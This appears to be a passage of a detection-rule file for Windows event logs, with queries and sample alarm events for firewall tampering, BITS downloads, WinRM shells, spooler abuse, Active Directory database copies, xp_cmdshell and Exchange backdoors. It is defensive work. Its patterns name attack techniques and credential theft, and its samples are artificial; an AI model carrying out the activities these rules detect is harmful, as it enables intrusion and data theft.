          - '{"Hostname":"pc-7.example","EventID":5007,"Channel":"Microsoft-Windows-Windows Defender/Operational","New Value":"HKLM\\SOFTWARE\\Microsoft\\Windows Defender\\Real-Time Protection\\DisableBehaviorMonitoring = 0x1"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5007,"Channel":"Microsoft-Windows-Windows Defender/Operational","New Value":"HKLM\\SOFTWARE\\Microsoft\\Windows Defender\\Real-Time Protection\\DisableBehaviorMonitoring = 0x0"}'
        alarms: []

  - id: execution-blocked
    version: 1
    title: Program or script blocked by application control
    description: >-
      AppLocker, App Control or an attack surface reduction rule stopped code that is not approved. Find out where the file came from, and
      whether another attempt succeeded.
    severity: low
    attack: [T1204.002]
    where: >-
      (event.dataset == windows.eventlog and labels.channel like "*AppLocker*" and event.code in (8004, 8007, 8022, 8029))
      or (event.dataset == windows.eventlog and labels.channel like "*CodeIntegrity*" and event.code == 3077)
      or (event.dataset == windows.defender and event.action == operation_blocked)
    key: [host.name]
    close_seconds: 86400
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":8004,"Channel":"Microsoft-Windows-AppLocker/EXE and DLL","EventTime":"2026-12-01 10:00:00","FilePath":"%OSDRIVE%\\USERS\\PUBLIC\\A.EXE"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":8002,"Channel":"Microsoft-Windows-AppLocker/EXE and DLL","EventTime":"2026-12-01 10:00:00","FilePath":"%SYSTEM32%\\NOTEPAD.EXE"}'
        alarms: []

  - id: code-integrity-violated
    version: 1
    title: Unsigned or revoked code tried to load into the kernel or LSASS
    description: Windows found a driver or an LSASS plug-in without a valid signature. Examine the file that the event names.
    severity: medium
    attack: [T1553, T1547.008]
    where: >-
      (event.dataset == windows.eventlog and labels.channel like "*CodeIntegrity*" and event.code in (3001, 3004, 3021, 3023) and _all
      like "*.sys*")
      or (event.dataset == windows.eventlog and labels.channel like "*CodeIntegrity*" and event.code in (3033, 3063, 3065, 3066) and _all
      like "*lsass.exe*")
    key: [host.name]
    close_seconds: 604800
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":3033,"Channel":"Microsoft-Windows-CodeIntegrity/Operational","EventTime":"2026-12-01 10:00:00","FileNameBuffer":"\\Windows\\System32\\a.dll","ProcessNameBuffer":"\\Windows\\System32\\lsass.exe"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":3033,"Channel":"Microsoft-Windows-CodeIntegrity/Operational","EventTime":"2026-12-01 10:00:00","FileNameBuffer":"\\Program Files\\App\\a.dll","ProcessNameBuffer":"\\Program Files\\Browser\\browser.exe"}'
        alarms: []

  - id: windows-firewall-disabled
    version: 1
    title: Windows Firewall turned off or emptied
    description: The host accepts connections that it rejected before. Turn the firewall on again, and find out who changed it.
    severity: medium
    attack: [T1686]
    where: >-
      (event.dataset == windows.eventlog and labels.channel like "*Firewall*" and event.code in (2003, 2082) and labels.SettingType == 1
      and (labels.SettingValueString like No or labels.SettingValue like "00000000"))
      or (event.dataset == windows.eventlog and labels.channel like "*Firewall*" and event.code in (2033, 2059) and not
      labels.ModifyingApplication like ("*\\svchost.exe", "*\\MsMpEng.exe"))
      or (event.dataset == windows.security and event.code == 4950 and labels.SettingType like "Enable*Firewall" and labels.SettingValue
      like No)
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":2003,"Channel":"Microsoft-Windows-Windows Firewall With Advanced Security/Firewall","EventTime":"2026-12-01 10:00:00","SettingType":"1","SettingValueString":"No"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":2003,"Channel":"Microsoft-Windows-Windows Firewall With Advanced Security/Firewall","EventTime":"2026-12-01 10:00:00","SettingType":"1","SettingValueString":"Yes"}'
        alarms: []

  - id: windows-firewall-opened
    version: 1
    title: Firewall rule added by a script, or for a remote shell or an uninstalled program
    description: >-
      Intruders open ports for their tools, or block those of security products. Confirm the rule with the host's administrator.
    severity: low
    attack: [T1686]
    where: >-
      (event.dataset == windows.eventlog and labels.channel like "*Firewall*" and event.code in (2004, 2005, 2071, 2073, 2097, 2099) and
      (labels.ModifyingApplication like ("*\\netsh.exe", "*\\wmiprvse.exe", "*\\cmd.exe", "*\\powershell.exe", "*\\pwsh.exe",
      "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\rundll32.exe", "*\\regsvr32.exe") or labels.ApplicationPath like
      ("*\\Users\\Public\\\\*", "*\\Temp\\\\*") or labels.LocalPorts in (22, 3389, 4444, 5985)))
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":2004,"Channel":"Microsoft-Windows-Windows Firewall With Advanced Security/Firewall","EventTime":"2026-12-01 10:00:00","RuleName":"a","ModifyingApplication":"C:\\Windows\\System32\\netsh.exe"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":2099,"Channel":"Microsoft-Windows-Windows Firewall With Advanced Security/Firewall","EventTime":"2026-12-01 10:00:00","RuleName":"a","ModifyingApplication":"C:\\Windows\\System32\\netsh.exe"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":2004,"Channel":"Microsoft-Windows-Windows Firewall With Advanced Security/Firewall","EventTime":"2026-12-01 10:00:00","RuleName":"a","ModifyingApplication":"C:\\Windows\\System32\\svchost.exe"}'
        alarms: []

  - id: bits-transfer-suspicious
    version: 1
    title: BITS job created by a script, or fetching a script or from an address
    description: >-
      BITS downloads files in the name of Windows, and resumes after a restart. List the jobs with bitsadmin /list /allusers /verbose, and
      examine the file.
    severity: medium
    attack: [T1197, T1105]
    where: >-
      (event.dataset == windows.eventlog and labels.channel like "*Bits-Client*" and event.code in (3, 16403) and (labels.processPath like
      ("*\\cmd.exe", "*\\powershell.exe", "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\rundll32.exe",
      "*\\regsvr32.exe", "*\\bitsadmin.exe") or labels.LocalName like ("*\\Users\\Public\\\\*", "*\\PerfLogs\\\\*")))
      or (event.dataset == windows.eventlog and labels.channel like "*Bits-Client*" and event.code in (59, 60) and (labels.name like "BITS
      Transfer" or labels.url like ("*.ps1", "*.bat", "*.vbs", "*.hta", "*.dll", "*githubusercontent.com/*", "*pastebin.com/*") or
      (labels.url matches "^https?://[0-9.]+[:/]" and not labels.url like ("*/filestreamingservice/*", "*/msdownload/*", "*/Content/*",
      "*/SMS_*"))))
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":3,"Channel":"Microsoft-Windows-Bits-Client/Operational","EventTime":"2026-12-01 10:00:00","jobTitle":"a","processPath":"C:\\Windows\\System32\\bitsadmin.exe"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":59,"Channel":"Microsoft-Windows-Bits-Client/Operational","EventTime":"2026-12-01 10:00:00","url":"http://203.0.113.9/a.exe"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":59,"Channel":"Microsoft-Windows-Bits-Client/Operational","EventTime":"2026-12-01 10:00:00","url":"https://updates.example/a.cab"}'
        alarms: []

  - id: remote-shell-opened
    version: 1
    title: WinRM shell opened on this host
    description: >-
      Someone ran commands here from another computer. Confirm that the account and the source of the network logon belong to an
      administrator.
    severity: low
    attack: [T1021.006]
    where: event.dataset == windows.eventlog and labels.channel like "*WinRM*" and event.code in (91, 169)
    key: [host.name]
    close_seconds: 604800
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":91,"Channel":"Microsoft-Windows-WinRM/Operational","EventTime":"2026-12-01 10:00:00","resourceUri":"http://schemas.microsoft.com/powershell/Microsoft.PowerShell"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":145,"Channel":"Microsoft-Windows-WinRM/Operational","EventTime":"2026-12-01 10:00:00","operationName":"Get"}'
        alarms: []

  - id: remote-desktop-probed
    version: 1
    title: Remote Desktop channel of a known exploit requested
    description: >-
      Clients have no reason to open the internal channel MS_T120, which the BlueKeep exploit binds. Check that the host is patched, and
      block the source.
    severity: medium
    attack: [T1210, T1021.001]
    where: >-
      event.dataset == windows.eventlog and labels.channel like "*RdpCoreTS*" and event.code == 148 and labels.ChannelName like "MS_T120"
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":148,"Channel":"Microsoft-Windows-RemoteDesktopServices-RdpCoreTS/Operational","EventTime":"2026-12-01 10:00:00","ChannelName":"MS_T120"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":148,"Channel":"Microsoft-Windows-RemoteDesktopServices-RdpCoreTS/Operational","EventTime":"2026-12-01 10:00:00","ChannelName":"rdpdr"}'
        alarms: []

  - id: print-spooler-abused
    version: 1
    title: Print spooler loaded a foreign library, or a port points to a program
    description: >-
      The spooler runs as SYSTEM, and its known exploits make it load or write a file. Examine the file, patch the host, and disable the
      spooler where nobody prints.
    severity: high
    attack: [T1068, T1547.012]
    where: >-
      (event.dataset == windows.eventlog and labels.channel like "*PrintService*" and event.code == 808 and _all like
      ("*\\drivers\\x64\\3\\\\*", "*\\drivers\\x64\\4\\\\*", "*\\Users\\\\*", "*\\Temp\\\\*"))
      or (event.dataset == windows.eventlog and labels.channel like "*PrintService*" and event.code == 316 and _all like
      "*kernelbase.dll*")
      or (event.dataset == windows.sysmon and event.code == 11 and file.path like "*\\spool\\drivers\\x64\\3\\old\\\\*.dll")
      or (event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like ("*\\CurrentVersion\\Ports\\\\*.dll",
      "*\\CurrentVersion\\Ports\\\\*.exe"))
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":808,"Channel":"Microsoft-Windows-PrintService/Admin","EventTime":"2026-12-01 10:00:00","PluginDllName":"C:\\Windows\\system32\\spool\\DRIVERS\\x64\\3\\a.dll"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":823,"Channel":"Microsoft-Windows-PrintService/Admin","EventTime":"2026-12-01 10:00:00","NewDefaultPrinter":"Office"}'
        alarms: []

  - id: server-plugin-loaded
    version: 1
    title: DNS or DHCP server configured to load a plug-in
    description: >-
      The library runs as SYSTEM, often on a domain controller, and the server's operators can set it remotely. Examine the file, and
      remove the setting.
    severity: high
    attack: [T1574, T1505, T1543]
    where: >-
      (event.dataset == windows.eventlog and labels.channel like "DNS Server" and event.code in (150, 770, 771))
      or (event.dataset == windows.eventlog and labels.channel like "*DNSServer/Audit" and event.code == 541 and labels.Setting like
      ServerLevelPluginDll)
      or (event.dataset == windows.system and event.code in (1031, 1032, 1033, 1034) and labels.source like "*DHCP-Server")
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":770,"Channel":"DNS Server","EventTime":"2026-12-01 10:00:00","param1":"\\\\192.0.2.7\\a\\a.dll"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4,"Channel":"DNS Server","EventTime":"2026-12-01 10:00:00"}'
        alarms: []

  - id: directory-database-copied
    version: 1
    title: Copy of the Active Directory database created or mounted
    description: >-
      The copy has the password hashes of the whole domain. Unless an administrator prepared installation media, find the file and reset
      all passwords, krbtgt twice.
    severity: high
    attack: [T1003.003]
    where: >-
      event.dataset == windows.eventlog and labels.channel like Application and event.code in (216, 325, 326, 327) and _all like
      "*ntds.dit*" and (event.code == 325 or _all like ("*$SNAP_*", "*\\Temp\\\\*", "*\\Users\\\\*", "*\\PerfLogs\\\\*",
      "*\\ProgramData\\\\*"))
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":325,"Channel":"Application","EventTime":"2026-12-01 10:00:00","param1":"NTDS","param5":"C:\\a\\Active Directory\\ntds.dit"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":326,"Channel":"Application","EventTime":"2026-12-01 10:00:00","param1":"NTDS","param5":"C:\\Windows\\NTDS\\ntds.dit"}'
        alarms: []

  - id: sql-server-commands-enabled
    version: 1
    title: SQL Server set to run operating system commands, or asked to
    description: >-
      Intruders use these features after SQL injection or with a stolen login. Confirm the change with the database's administrator, and
      review the processes that the server started.
    severity: high
    attack: [T1505.001, T1059]
    where: >-
      (event.dataset == windows.eventlog and labels.channel like Application and event.code == 15457 and _all like ("*xp_cmdshell*",
      "*Ole Automation*", "*clr enabled*", "*scan for startup procs*", "*external scripts*") and not labels.param3 == 0 and not
      event.reason like "* to 0.*")
      or (event.dataset == windows.eventlog and labels.channel like Application and event.code == 15281 and _all like ("*xp_cmdshell*",
      "*sp_OACreate*"))
      or (event.dataset in (windows.eventlog, windows.security) and event.code == 33205 and _all like ("*xp_cmdshell*", "*sp_OACreate*",
      "*sp_procoption*", "*CREATE ASSEMBLY*"))
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":15457,"Channel":"Application","EventTime":"2026-12-01 10:00:00","param1":"xp_cmdshell","param2":"0","param3":"1"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":15457,"Channel":"Application","EventTime":"2026-12-01 10:00:00","param1":"xp_cmdshell","param2":"1","param3":"0"}'
        alarms: []

  - id: sql-server-access-granted
    version: 1
    title: SQL Server login created, enabled or added to a role
    description: The audit shows a new way into the database server. Confirm the statement in the event with the database's administrator.
    severity: medium
    attack: [T1098, T1136]
    where: >-
      event.dataset in (windows.eventlog, windows.security) and event.code == 33205 and _all like ("*action_id:APRL*", "*action_id:LGEA*",
      "*action_id:PWR *", "*statement:*CREATE LOGIN*", "*statement:*CREATE USER*", "*statement:*GRANT CONTROL*")
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":33205,"Channel":"Application","EventTime":"2026-12-01 10:00:00","param1":"action_id:APRL statement:ALTER SERVER ROLE sysadmin ADD MEMBER eve"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":33205,"Channel":"Application","EventTime":"2026-12-01 10:00:00","param1":"action_id:SL statement:SELECT 1"}'
        alarms: []

  - id: sql-server-audit-changed
    version: 1
    title: SQL Server audit changed or dropped
    description: The server may no longer record logins or statements. Confirm the change, and restore the audit.
    severity: medium
    attack: [T1685]
    where: >-
      event.dataset in (windows.eventlog, windows.security) and event.code == 33205 and _all like ("*statement:*ALTER SERVER AUDIT*",
      "*statement:*DROP SERVER AUDIT*", "*statement:*ALTER DATABASE AUDIT*", "*statement:*DROP DATABASE AUDIT*")
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":33205,"Channel":"Application","EventTime":"2026-12-01 10:00:00","param1":"action_id:AL statement:ALTER SERVER AUDIT a WITH (STATE = OFF)"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":33205,"Channel":"Application","EventTime":"2026-12-01 10:00:00","param1":"action_id:SL statement:SELECT 1"}'
        alarms: []

  - id: iis-module-added
    version: 1
    title: Module or handler added to IIS
    description: >-
      A module sees and can answer every request, which makes it a durable backdoor. Compare it with the software that is meant to be on
      the server.
    severity: medium
    attack: [T1505.004]
    where: >-
      event.dataset == windows.eventlog and labels.channel like "*IIS-Configuration*" and event.code == 29 and labels.Configuration like
      ("*/modules/add*", "*/globalModules/add*", "*/handlers/add*", "*/isapiFilters/filter*")
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":29,"Channel":"Microsoft-IIS-Configuration/Operational","EventTime":"2026-12-01 10:00:00","Configuration":"/system.webServer/globalModules/add[@name=\"a\"]"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":29,"Channel":"Microsoft-IIS-Configuration/Operational","EventTime":"2026-12-01 10:00:00","Configuration":"/system.webServer/defaultDocument/@enabled"}'
        alarms: []

  - id: exchange-backdoor-installed
    version: 1
    title: Exchange command that installs an agent or writes a server page
    description: >-
      Transport agents read all mail, and exports or directory URLs with script content create web shells. Examine the file, and the
      account that ran the command.
    severity: high
    attack: [T1505.002, T1505.003]
    where: >-
      event.dataset == windows.eventlog and labels.channel like "MSExchange Management" and _all like ("*Install-TransportAgent*",
      "*Enable-TransportAgent*", "*ExportRequest*.aspx*", "*ExchangeCertificate*.aspx*", "*VirtualDirectory*runat*")
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":1,"Channel":"MSExchange Management","EventTime":"2026-12-01 10:00:00","param1":"Install-TransportAgent"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":1,"Channel":"MSExchange Management","EventTime":"2026-12-01 10:00:00","param1":"Get-TransportAgent"}'
        alarms: []

  - id: exchange-mail-exported
    version: 1
    title: Exchange mailbox exported or forwarded
    description: >-
      Mail leaves the mailbox as a file or by forwarding, or an account gained the right to export it. Confirm the command with the
      administrator who ran it.
    severity: medium
    attack: [T1114.002, T1114.003]
    where: >-
      event.dataset == windows.eventlog and labels.channel like "MSExchange Management" and _all like ("*New-MailboxExportRequest*",
      "*Mailbox Import Export*", "*-ForwardingSmtpAddress*", "*-BlindCopyTo*", "*-RedirectMessageTo*")
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":1,"Channel":"MSExchange Management","EventTime":"2026-12-01 10:00:00","param1":"New-MailboxExportRequest"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":1,"Channel":"MSExchange Management","EventTime":"2026-12-01 10:00:00","param1":"Set-Mailbox"}'
        alarms: []

  - id: package-installed-from-url
    version: 1
    title: Windows Installer package run from a URL
    description: >-
      The installer fetched and ran a package directly, which bypasses download checks. Check the address and what was installed.
    severity: medium
    attack: [T1218.007, T1105]
    where: >-
      event.dataset == windows.eventlog and labels.channel like Application and event.code in (1040, 1042) and (labels.param1 like
      "http*://*" or event.reason like "*transaction: http*")
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":1040,"Channel":"Application","EventTime":"2026-12-01 10:00:00","param1":"http://203.0.113.9/a.msi"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":1040,"Channel":"Application","EventTime":"2026-12-01 10:00:00","param1":"C:\\Setup\\a.msi"}'
        alarms: []

  - id: vulnerability-exploit-reported
    version: 1
    title: Windows or ASP.NET rejected an exploit
    description: >-
      A patched component recognized an attempt on a known vulnerability, or a view state was signed with a stolen key. Read the event for
      the CVE or the request, and find its source.
    severity: high
    attack: [T1203, T1068, T1190]
    where: >-
      (event.dataset == windows.eventlog and labels.channel like Application and event.code == 1 and labels.source like "*Audit-CVE")
      or (event.dataset == windows.system and event.code == 1 and labels.source like "*Audit-CVE")
      or (event.dataset == windows.eventlog and labels.channel like Application and event.code == 1316 and _all like "*Viewstate was
      invalid*")
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":1316,"Channel":"Application","EventTime":"2026-12-01 10:00:00","param2":"Viewstate verification failed. Reason: Viewstate was invalid."}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":1316,"Channel":"Application","EventTime":"2026-12-01 10:00:00","param2":"Session state has expired."}'
        alarms: []

  - id: disk-encryption-started
    version: 1
    title: BitLocker encryption started with a password protector
    description: >-
      Ransomware can encrypt volumes with BitLocker and keep the password. Confirm that this is your rollout, and that you have the
      recovery key.
    severity: low
    attack: [T1486]
    where: >-
      event.dataset == windows.eventlog and labels.channel like "*BitLocker*" and event.code == 775 and labels.ProtectorType like "0x8"
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":775,"Channel":"Microsoft-Windows-BitLocker/BitLocker Management","EventTime":"2026-12-01 10:00:00","ProtectorType":"0x8"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":775,"Channel":"Microsoft-Windows-BitLocker/BitLocker Management","EventTime":"2026-12-01 10:00:00","ProtectorType":"0x1"}'
        alarms: []

  - id: zone-transfer-rejected
    version: 1
    title: Windows DNS server rejected a zone transfer
    description: Someone asked for all the names of a zone. Identify the address in the event; only secondary servers need transfers.
    severity: low
    attack: [T1590.002, T1018]
    where: event.dataset == windows.eventlog and labels.channel like "DNS Server" and event.code == 6004
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":6004,"Channel":"DNS Server","EventTime":"2026-12-01 10:00:00","param1":"192.0.2.7"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":6001,"Channel":"DNS Server","EventTime":"2026-12-01 10:00:00","param1":"corp.example"}'
        alarms: []
